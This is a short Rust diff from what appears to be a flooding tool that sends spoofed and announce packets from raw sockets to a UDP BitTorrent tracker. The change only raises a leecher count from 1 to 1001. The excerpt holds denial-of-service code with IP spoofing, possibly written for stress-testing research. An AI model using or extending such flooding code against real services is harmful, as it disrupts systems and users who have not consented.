@@ -159,9 +159,9 @@ fn attack(target: SocketAddr, attackers: &[Attacker], capacity: f64, seconds: u6
 fn send(target: SocketAddr, attackers: &[Attacker], capacity: f64, seed: u64, sent: &AtomicU64, done: &AtomicBool) {
     let socket = raw_socket();
     let mut random = SmallRng::seed_from_u64(seed);
-    let announce = |attacker: &Attacker| packet(attacker.address, target, &leecher(1).bytes(attacker.id, 1));
+    let announce = |attacker: &Attacker| packet(attacker.address, target, &leecher(1001).bytes(attacker.id, 1));
     let mut known: Vec<_> = attackers.iter().map(announce).collect();
-    let mut spoofed = [head(CONNECT_MAGIC, CONNECT, 1), leecher(1).bytes(random.random(), 1)]
+    let mut spoofed = [head(CONNECT_MAGIC, CONNECT, 1), leecher(1001).bytes(random.random(), 1)]
         .map(|request| packet(Ipv4Addr::UNSPECIFIED, target, &request));
     let start = Instant::now();
     let rate = capacity * (ATTACK_FACTOR + SPOOFED_FACTOR);
